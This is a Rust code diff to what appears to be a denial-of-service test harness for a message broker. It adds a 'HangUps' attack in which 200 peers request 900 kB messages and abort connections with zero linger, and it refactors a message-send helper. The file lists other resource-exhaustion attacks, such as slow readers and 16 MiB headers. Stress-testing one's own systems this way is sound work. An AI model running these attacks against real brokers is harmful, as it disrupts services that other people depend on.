@@ -35,6 +35,8 @@ pub enum Kind {
     ManyPulls,
     /// 200 peers ask for a large message and do not read
     SlowReaders,
+    /// Peers ask for a message of 900 kB, and hang up without reading it
+    HangUps,
     /// Headers of 16 MiB
     LongHeaders,
     /// Lists of 10,000 topics, 9,000 at a time, and hang up
@@ -78,10 +80,11 @@ pub(super) struct Target {
 }
 
 impl Kind {
-    pub(super) const ALL: [Kind; 17] = [
+    pub(super) const ALL: [Kind; 18] = [
         Kind::HeldPulls,
         Kind::ManyPulls,
         Kind::SlowReaders,
+        Kind::HangUps,
         Kind::LongHeaders,
         Kind::TopicLists,
         Kind::Registrations,
@@ -103,6 +106,7 @@ impl Kind {
             Kind::HeldPulls => "500 pulls wait on one queue, 4 MiB messages arrive, nobody reads",
             Kind::ManyPulls => "32,000 pulls wait on 4 connections",
             Kind::SlowReaders => "200 peers ask for a message of 4 MiB and do not read",
+            Kind::HangUps => "200 peers ask for 900 kB and hang up, again and again",
             Kind::LongHeaders => "4 peers send headers of 16 MiB",
             Kind::TopicLists => "lists of 10,000 topics, 9,000 at a time, then hang up",
             Kind::Registrations => "a broker with 10,000 topics registers without a pause",
@@ -123,6 +127,7 @@ impl Kind {
     /// Prepares what only this attack needs, so that it does not affect the results of the others.
     pub(super) async fn prepare(self, target: &Target) -> std::io::Result<()> {
         match self {
+            Kind::HangUps => target.send(2, 900_000).await,
             Kind::WideStatistics => tables::create_wide_topic(target).await,
             Kind::InventedLocks | Kind::InventedOffsets => tables::create_group(target).await,
             _ => Ok(()),
@@ -146,7 +151,7 @@ impl Kind {
             Kind::NewGroups | Kind::WideStatistics | Kind::InventedLocks | Kind::InventedOffsets => 4,
             Kind::EndlessMessages => 64,
             Kind::InventedControllers => 100,
-            Kind::SlowReaders => 200,
+            Kind::SlowReaders | Kind::HangUps => 200,
             Kind::BrokerRequests | Kind::Heartbeats | Kind::CostlyHeaders => 400,
             // A shell usually allows 1,024 open files, and the normal producer needs some of them.
             Kind::SilentConnections => 800,
@@ -170,7 +175,7 @@ impl Kind {
                 let mut stream = connect(&target.broker).await?;
                 stream.write_all(&frames((0..500).map(|it| pull(&format!("attack-{it}"), 1)))).await?;
                 loop {
-                    target.send_large(1).await?;
+                    target.send(1, LARGE).await?;
                     tokio::time::sleep(10 * PAUSE).await;
                 }
             }
@@ -184,6 +189,12 @@ impl Kind {
                 let mut stream = connect(&target.broker).await?;
                 stream.write_all(&frames([pull("attack-0", 0)])).await?;
                 stay(&stream).await
+            }
+            Kind::HangUps => {
+                let mut stream = connect(&target.broker).await?;
+                stream.write_all(&frames([pull("attack-0", 2)])).await?;
+                tokio::time::sleep(PAUSE).await;
+                stream.set_zero_linger()
             }
             Kind::LongHeaders => {
                 static FRAME: LazyLock<BytesMut> = LazyLock::new(long_header);
@@ -236,7 +247,7 @@ impl Target {
         let mut stream = connect(&self.broker).await?;
         stream.write_all(&frames([create_topic(TOPIC, QUEUES)])).await?;
         stream.readable().await?; // the topic exists
-        self.send_large(0).await?;
+        self.send(0, LARGE).await?;
         let mut namesrv = connect(&self.namesrv).await?;
         namesrv.write_all(&frames([registration(0)])).await?;
         namesrv.readable().await?;
@@ -252,7 +263,7 @@ impl Target {
         Ok(())
     }
 
-    async fn send_large(&self, queue: usize) -> std::io::Result<()> {
+    async fn send(&self, queue: usize, bytes: usize) -> std::io::Result<()> {
         let send = Command::request(request::SEND_MESSAGE)
             .with_ext("producerGroup", "attack")
             .with_ext("topic", TOPIC)
@@ -262,7 +273,7 @@ impl Target {
             .with_ext("sysFlag", 0)
             .with_ext("bornTimestamp", 0)
             .with_ext("flag", 0)
-            .with_body(vec![b'x'; LARGE]);
+            .with_body(vec![b'x'; bytes]);
         let mut stream = connect(&self.broker).await?;
         stream.write_all(&frames([send])).await?;
         stream.readable().await
